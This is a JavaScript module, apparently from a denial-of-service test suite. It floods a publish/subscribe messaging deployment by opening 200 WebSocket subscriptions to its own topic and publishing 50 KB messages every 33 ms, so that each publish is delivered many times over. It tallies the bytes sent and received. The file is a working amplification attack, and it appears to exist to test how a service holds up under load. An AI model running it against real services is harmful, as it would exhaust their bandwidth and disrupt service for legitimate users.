// Subscribes to the attacker's own topic on many WebSockets, so that the deployment delivers each publish many times.

/** @import { Attacker } from "../flood.mjs" */
import { setTimeout as pause } from "node:timers/promises";
import { groupId, groupMessageOfSize, groupTopic } from "../envelopes.mjs";
import { PUBLISH, encodeBody, call, randomVariant } from "../flood.mjs";
import { NonReadingSocket } from "../subscriber.mjs";

export { listener as victim } from "../victims.mjs";

const SOCKETS = 200;
const ENVELOPE_BYTES = 50_000;
const PUBLISH_EVERY_MS = 33;

/**
 * Publishes until `signal` aborts. In the returned counts, `published` and `delivered` are in bytes, and `ended` is the
 * number of streams that hit the transfer limit.
 * @param {Attacker} options
 */
export async function attack({ counts = {}, ...target }) {
  Object.assign(counts, { published: 0, delivered: 0 });
  const group = groupId();
  const subscribe = async () => {
    const socket = await NonReadingSocket.open(target.url, target);
    socket.send({ case: "update", value: { id: 1n, adds: [{ topic: groupTopic(group) }], removes: [] } });
    socket.connection.resume().on("data", (/** @type {Buffer} */ bytes) => {
      counts.delivered += bytes.length;
      if (bytes.includes("the transfer limit")) counts.ended = (counts.ended ?? 0) + 1;
    });
    return socket;
  };
  const sockets = await Promise.all(Array.from({ length: SOCKETS }, subscribe));
  const message = groupMessageOfSize(ENVELOPE_BYTES, group);
  while (!target.signal.aborted) {
    const body = encodeBody("PublishRequest", { envelopes: [randomVariant(message)] });
    const [outcome] = await Promise.all([call(target, PUBLISH, body), pause(PUBLISH_EVERY_MS)]);
    if (outcome === "ok") counts.published += ENVELOPE_BYTES;
  }
  for (const socket of sockets) socket.leave();
  return counts;
}
